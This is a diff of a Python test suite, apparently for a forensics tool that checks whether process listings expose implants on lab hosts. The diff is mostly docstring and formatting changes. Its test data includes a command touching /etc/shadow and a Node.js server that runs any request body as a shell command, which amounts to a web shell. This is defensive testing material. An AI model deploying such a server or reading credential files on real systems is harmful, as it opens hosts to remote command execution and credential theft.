@@ -24,7 +24,7 @@ ALERT_COMMAND = "head -c 0 /etc/shadow"
 
 @dataclass(frozen=True)
 class Loop:
-    """A shell loop that sends requests to the attacker's server: an implant or a colleague's job."""
+    """A shell loop that calls the attacker's server: an implant or a colleague's job."""
 
     label: str
     launcher: str
@@ -79,7 +79,7 @@ class Incident:
         )
 
     def inspect(self):
-        """Returns the API's listing, the processes that ran throughout the request, and those that it lists."""
+        """Returns the API's listing, the processes that outlived the request, and those listed."""
 
         def query_agent():
             listing = self.host.lab.api(f"{self.path}/processes")
@@ -180,7 +180,10 @@ def check_lineage(incident, implants, preexisting):
     listing, running, listed = incident.inspect()
     bystanders = preexisting & running | job_processes(running)
     unlisted = [implant for implant in implants if implant.find(running - listed)]
-    summary = f"{len(implants) - len(unlisted)} of {len(implants)} listed; unlisted: {sorted(names(unlisted))}"
+    summary = (
+        f"{len(implants) - len(unlisted)} of {len(implants)} listed; unlisted: "
+        f"{sorted(names(unlisted))}"
+    )
 
     check_empty("not running", [implant.name for implant in implants if not implant.find(running)])
     check_empty("listed bystanders", bystanders & listed)
@@ -298,9 +301,13 @@ def test_postgresql(host):
 
 
 def test_late_application(host):
-    handler = 'request.on("data", code => require("child_process").exec(`${code}`)).on("end", () => response.end())'
+    handler = (
+        'request.on("data", code => require("child_process").exec(`${code}`)).on("end", '
+        "() => response.end())"
+    )
     host.run(f"""
-        echo 'require("http").createServer((request, response) => {handler}).listen(3000)' >/srv/shop.js
+        echo 'require("http").createServer((request, response) => {handler}).listen(3000)' \
+            >/srv/shop.js
         systemd-run --unit shop sh -c 'sleep 31; node /srv/shop.js; exit'
     """)
     wait_for("the application", lambda: host.run("ss -Hltn sport = 3000"))
